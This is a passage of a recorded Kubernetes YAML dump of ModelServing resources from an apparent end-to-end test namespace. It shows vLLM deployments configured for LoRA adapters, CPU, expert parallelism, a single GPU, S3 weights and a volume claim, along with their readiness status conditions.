# Written by hack/record-release.sh
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"adapter","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["adapter"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--enable-lora","--lora-modules=adapter=/mnt/adapter","--max-lora-rank=16","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}},"volumeMounts":[{"mountPath":"/mnt/adapter","name":"adapter","readOnly":true}]}],"initContainers":[{"command":["python3","-c","import sys, huggingface_hub as hub; hub.snapshot_download(sys.argv[1], revision=sys.argv[2], local_dir=sys.argv[3], allow_patterns=sys.argv[4:])","org/adapter","1111111111111111111111111111111111111111","/mnt/adapter","adapter_config.json","adapter_model.safetensors"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"},{"name":"HF_HUB_OFFLINE","value":"0"},{"name":"HF_HOME","value":"/mnt/adapter/.cache"},{"name":"NVIDIA_VISIBLE_DEVICES","value":"void"}],"image":"vllm/vllm-openai:v0.36.0","name":"adapter","resources":{"requests":{"cpu":"1","memory":"6Gi"}},"volumeMounts":[{"mountPath":"/mnt/adapter","name":"adapter"}]}],"volumes":[{"emptyDir":{},"name":"adapter"}]}},"name":"server"}]},"weights":{"model":"org/dense"}}}
  creationTimestamp: "2027-01-01T17:35:49Z"
  generation: 1
  name: adapter
  namespace: e2e-4tgpd
  uid: af8d786f-c69a-4f9d-929d-b456350ad43b
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - adapter
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --enable-lora
            - --lora-modules=adapter=/mnt/adapter
            - --max-lora-rank=16
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/adapter
              name: adapter
              readOnly: true
          initContainers:
          - command:
            - python3
            - -c
            - import sys, huggingface_hub as hub; hub.snapshot_download(sys.argv[1],
              revision=sys.argv[2], local_dir=sys.argv[3], allow_patterns=sys.argv[4:])
            - org/adapter
            - "1111111111111111111111111111111111111111"
            - /mnt/adapter
            - adapter_config.json
            - adapter_model.safetensors
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            - name: HF_HUB_OFFLINE
              value: "0"
            - name: HF_HOME
              value: /mnt/adapter/.cache
            - name: NVIDIA_VISIBLE_DEVICES
              value: void
            image: vllm/vllm-openai:v0.36.0
            name: adapter
            resources:
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/adapter
              name: adapter
          volumes:
          - emptyDir: {}
            name: adapter
      name: server
      replicas: 1
  weights:
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: no ServingGroup waits for revision adapter-7fb74c8f88
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "adapter" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: org/dense is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:35:49Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "adapter" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: adapter-7fb74c8f88
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - adapter
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=adapter,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: adapter-7fb74c8f88
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: adapter-7fb74c8f88
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-01T17:35:49Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"cpu","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["cpu"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"},{"name":"VLLM_CPU_KVCACHE_SPACE","value":"1"}],"image":"vllm/vllm-openai-cpu:v0.36.0","name":"vllm","resources":{"requests":{"cpu":"1","memory":"5Gi"}}}]}},"name":"server"}]},"weights":{"model":"org/dense"}}}
  creationTimestamp: "2027-01-01T17:36:07Z"
  generation: 1
  name: cpu
  namespace: e2e-4tgpd
  uid: 9ba296a5-fb62-4e57-9b9f-49ba72b66849
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - cpu
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            - name: VLLM_CPU_KVCACHE_SPACE
              value: "1"
            image: vllm/vllm-openai-cpu:v0.36.0
            name: vllm
            resources:
              requests:
                cpu: "1"
                memory: 5Gi
      name: server
      replicas: 1
  weights:
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:08Z"
    message: no ServingGroup waits for revision cpu-5675c9c6f5
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:08Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:08Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:08Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:36:08Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "cpu" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:36:08Z"
    message: org/dense is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:36:07Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:36:08Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "cpu" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: cpu-5675c9c6f5
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - cpu
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=cpu,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: cpu-5675c9c6f5
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: cpu-5675c9c6f5
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-01T17:36:08Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"experts","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["experts"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--data-parallel-size=2","--enable-expert-parallel","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":2},"requests":{"cpu":"2","memory":"12Gi"}}}]}},"name":"server"}]},"weights":{"claimName":"models","model":"org/experts"}}}
  creationTimestamp: "2027-01-01T17:36:15Z"
  generation: 1
  name: experts
  namespace: e2e-4tgpd
  uid: 343effb0-b910-4485-a41f-107b0be3bce7
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - experts
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --data-parallel-size=2
            - --enable-expert-parallel
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
              requests:
                cpu: "2"
                memory: 12Gi
      name: server
      replicas: 1
  weights:
    claimName: models
    model: org/experts
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:15Z"
    message: no ServingGroup waits for revision experts-6f787dfc89
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:16Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:36:15Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "experts" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:36:16Z"
    message: claim "models" has org/experts at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:36:15Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:36:15Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "experts" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: experts-6f787dfc89
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - experts
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=experts,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: experts-6f787dfc89
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: experts-6f787dfc89
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-01T17:36:15Z"
    model: org/experts
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"one-gpu","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["one-gpu"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:33185"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]},"weights":{"model":"org/dense"}}}
  creationTimestamp: "2027-01-01T17:36:06Z"
  generation: 1
  name: one-gpu
  namespace: e2e-4tgpd
  uid: 798a3b5d-1c7a-408a-8233-74c731d6f525
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - one-gpu
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:33185
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
  weights:
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: no ServingGroup waits for revision one-gpu-86c7959bf5
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "one-gpu" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: org/dense is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:36:06Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "one-gpu" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: one-gpu-86c7959bf5
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - one-gpu
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=one-gpu,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: one-gpu-86c7959bf5
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: one-gpu-86c7959bf5
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-01T17:36:06Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"own-bucket","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["own-bucket"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["s3://models/tuned","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"RUNAI_STREAMER_MEMORY_LIMIT","value":"0"}],"envFrom":[{"secretRef":{"name":"bucket"}}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]}}}
  creationTimestamp: "2027-01-01T17:35:50Z"
  generation: 1
  name: own-bucket
  namespace: e2e-4tgpd
  uid: 0c2d6569-7134-44a5-9492-f7af68d61a6a
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - own-bucket
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - s3://models/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: RUNAI_STREAMER_MEMORY_LIMIT
              value: "0"
            envFrom:
            - secretRef:
                name: bucket
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:35:50Z"
    message: no ServingGroup waits for revision own-bucket-66b67cc59
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-01T17:35:51Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-01T17:35:50Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "own-bucket" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-01T17:35:50Z"
    message: asks for host "llm.e2e-4tgpd.internal" on listener "http" of Gateway
      e2e-4tgpd/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-01T17:35:50Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "own-bucket" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: own-bucket-66b67cc59
  host:
    admitted: true
    claim: e2e-4tgpd/llm/http/llm.e2e-4tgpd.internal
    models:
    - own-bucket
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=own-bucket,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: own-bucket-66b67cc59
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: own-bucket-66b67cc59
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"own-claim","namespace":"e2e-4tgpd"},"spec":{"gatewayRef":{"host":"llm.e2e-4tgpd.internal","models":["own-claim"],"name":"llm","paths":["/v1"],"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["/mnt/weights/tuned","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_HUB_OFFLINE","value":"1"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}},"volumeMounts":[{"mountPath":"/mnt/weights","name":"weights","readOnly":true}]}],"volumes":[{"name":"weights","persistentVolumeClaim":{"claimName":"models","readOnly":true}}]}},"name":"server"}]}}}
  creationTimestamp: "2027-01-01T17:35:51Z"
  generation: 1
  name: own-claim
  namespace: e2e-4tgpd
  uid: c5ea7c2c-00f9-4e43-9dc4-cc6073c3bb38
spec:
  gatewayRef:
    host: llm.e2e-4tgpd.internal
    models:
    - own-claim
    name: llm
    paths:
    - /v1
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - /mnt/weights/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_HUB_OFFLINE
              value: "1"
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
